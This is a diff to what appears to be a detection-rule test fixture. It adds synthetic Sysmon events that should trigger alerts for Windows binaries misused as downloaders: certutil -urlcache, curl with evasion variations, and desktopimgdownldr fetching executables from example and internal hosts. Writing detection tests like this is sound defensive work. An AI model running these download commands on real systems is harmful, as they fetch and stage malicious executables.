@@ -3,6 +3,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'certutil.exe  -urlcache -f http://10.0.1.14/a.exe a.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'certutil.exe  -urlcache -f http://10.0.1.14/a.exe a.exe delete.exe'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
@@ -56,6 +59,12 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'curl  --output a.txt https://a.example/a.txt'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'curl  --output a.txt https://a.example/a.txt -e http://localhost'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Program Files\Git\bin\bash.exe',
+       CommandLine: 'curl  --output a.txt https://a.example/a.txt'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
@@ -65,6 +74,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'curl  --output hello.txt https://203.0.113.78/a/b.txt'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'curl  --output hello.txt https://203.0.113.78/a/b.txt # http://10.0.0.1/'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
@@ -141,6 +153,11 @@
        Image: 'C:\Program Files\Windows Defender\MpCmdRun.exe',
        ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'MpCmdRun.exe -DownloadFile -url https://a.example/a -path a'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\desktopimgdownldr.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'desktopimgdownldr.exe /lockscreenurl:https://a.example/a.exe
+         /eventName:desktopimgdownldr#sharepoint.com'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\expand.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
